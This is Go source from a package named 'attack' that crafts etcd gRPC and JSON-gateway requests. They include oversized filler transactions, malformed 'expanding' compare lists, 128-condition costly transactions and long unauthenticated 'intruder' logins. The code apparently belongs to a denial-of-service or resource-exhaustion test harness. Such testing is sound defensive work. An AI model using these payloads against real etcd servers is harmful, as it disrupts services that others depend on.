package attack

import (
	"bytes"
	"net/http"
	"slices"
	"strings"

	pb "go.etcd.io/etcd/api/v3/etcdserverpb"
	"go.etcd.io/etcd/api/v3/v3rpc/rpctypes"
	"google.golang.org/protobuf/encoding/protojson"
	"google.golang.org/protobuf/proto"
)

// etcdOps is the maximum number of conditions in an etcd transaction.
const etcdOps = 128

func grpcProtocol() Protocol {
	encode := func(request proto.Message) message {
		m := etcdCall(request)
		m.body = must(proto.Marshal(request))
		return m
	}
	return Protocol{
		name: "gRPC", open: openGRPC, multiplexed: true, flowControlled: true,
		login: func(password string) message { return encode(etcdLogin(password)) },
		message: func(k kind, p parameters) message {
			m := encode(etcdRequest(k, p))
			if k == expanding { // Each repetition is an empty field 1, which is a condition in a transaction.
				m.body = append(m.body, bytes.Repeat([]byte{0x0a, 0}, p.size(expandingBytes/2))...)
			}
			return m
		},
	}
}

func gatewayProtocol() Protocol {
	encode := func(request proto.Message) message {
		m := etcdCall(request)
		m.method, m.body = http.MethodPost, must(protojson.Marshal(request))
		return m
	}
	return Protocol{
		name: "JSON gateway", open: openHTTP,
		login: func(password string) message { return encode(etcdLogin(password)) },
		message: func(k kind, p parameters) message {
			m := encode(etcdRequest(k, p))
			if k == expanding {
				conditions := bytes.TrimSuffix(bytes.Repeat([]byte("{},"), p.size(expandingBytes/3)), []byte(","))
				m.body = slices.Concat([]byte(`{"compare":[`), conditions, []byte("],"), m.body[1:])
			}
			return m
		},
	}
}

// etcdCall returns a bodiless message with the gRPC method and gateway path for request.
func etcdCall(request proto.Message) message {
	switch request.(type) {
	case *pb.AuthenticateRequest:
		return message{method: pb.Auth_Authenticate_FullMethodName, path: "/v3/auth/authenticate", public: true}
	case *pb.MemberListRequest:
		return message{method: pb.Cluster_MemberList_FullMethodName, path: "/v3/cluster/member/list", public: true}
	case *pb.WatchRequest:
		return message{method: pb.Watch_Watch_FullMethodName, path: "/v3/watch", stream: true}
	}
	return message{method: pb.KV_Txn_FullMethodName, path: "/v3/kv/txn"}
}

// etcdRequest returns the request for a kind of call. For expanding calls, it returns only the valid prefix.
func etcdRequest(k kind, p parameters) proto.Message {
	if p.anonymous {
		return anonymousRequest(k, p)
	}
	key, txn := tinyKey, new(pb.TxnRequest)
	differs := func(key, end string, value []byte) *pb.Compare {
		return &pb.Compare{
			Key: []byte(key), RangeEnd: []byte(end), Target: pb.Compare_VALUE, Result: pb.Compare_NOT_EQUAL,
			TargetUnion: &pb.Compare_Value{Value: value},
		}
	}
	switch k {
	case plain, expanding:
	case waiting:
		return etcdWatch(&pb.WatchCreateRequest{Key: []byte(quietKey)})
	case events:
		return etcdWatch(&pb.WatchCreateRequest{Key: []byte(longKey), StartRevision: p.since + 1})
	case small:
		txn.Compare = append(txn.Compare, differs(key, "", filler(p.size(smallBytes))))
	case large:
		txn.Compare = append(txn.Compare, differs(key, "", filler(p.size(largeBytes))))
	case shortResponse:
		key = shortKey
	case longResponse:
		key = longKey
	case costly:
		txn.Compare = slices.Repeat([]*pb.Compare{differs(manyKeys, manyKeysEnd, nil)}, 1+p.size(etcdOps-1))
	}
	read := &pb.RequestOp_RequestRange{RequestRange: &pb.RangeRequest{Key: []byte(key)}}
	txn.Success = append(txn.Success, &pb.RequestOp{Request: read})
	if p.writer && k != longResponse { // Overwritten values in a write's pending result are not charged.
		put := &pb.RequestOp_RequestPut{RequestPut: &pb.PutRequest{Key: []byte(markKey)}}
		txn.Success = append(txn.Success, &pb.RequestOp{Request: put})
	}
	return txn
}

// anonymousRequest returns one of the two requests that need no authentication, or a watch, which does.
func anonymousRequest(k kind, p parameters) proto.Message {
	switch k {
	case small:
		return etcdLogin("intruder." + string(filler(p.size(loginBytes))))
	case large:
		return etcdLogin("intruder." + string(filler(p.size(largeBytes))))
	case expanding, costly:
		return etcdLogin("intruder.wrong")
	case waiting, events, longResponse:
		return etcdWatch(&pb.WatchCreateRequest{Key: []byte(quietKey)})
	case plain, shortResponse:
	}
	return new(pb.MemberListRequest)
}

func etcdLogin(password string) proto.Message {
	return &pb.AuthenticateRequest{Name: password[:strings.LastIndexByte(password, '.')], Password: password}
}

func etcdWatch(create *pb.WatchCreateRequest) proto.Message {
	return &pb.WatchRequest{RequestUnion: &pb.WatchRequest_CreateRequest{CreateRequest: create}}
}

// isWrongPassword reports whether text contains etcd's error for failed or missing authentication.
func isWrongPassword(text string) bool {
	return strings.Contains(text, rpctypes.ErrAuthFailed.Error()) || strings.Contains(text, rpctypes.ErrUserEmpty.Error())
}

// must returns b, or panics if err is not nil.
func must(b []byte, err error) []byte {
	if err != nil {
		panic(err)
	}
	return b
}
